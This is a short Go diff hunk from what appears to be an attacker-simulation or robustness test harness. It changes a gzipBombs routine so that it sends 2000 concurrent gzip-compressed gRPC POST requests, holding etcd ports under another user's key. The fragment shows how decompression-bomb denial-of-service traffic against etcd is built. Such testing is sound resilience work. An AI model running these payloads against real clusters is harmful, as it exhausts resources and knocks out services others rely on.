@@ -93,7 +93,8 @@ func gzipBombs(ctx context.Context, a *attacker) {
 		_ = w.Close()
 		request := message(compressed.Bytes())
 		request[0] = 1
-		return pool{size: 3, sources: 1, payload: openCalls(2000, methodRange, request, endCall)}
+		fields := [][2]string{{":method", "POST"}, {":path", methodRange}, {"content-type", "application/grpc"}, {"grpc-encoding", "gzip"}}
+		return pool{size: 3, sources: 1, payload: openRequests(2000, fields, request, endCall)}
 	}
 	a.withKeyOf(otherUser).holdEtcdPorts(ctx, bombs(1_900_000), bombs(7<<20))
 }
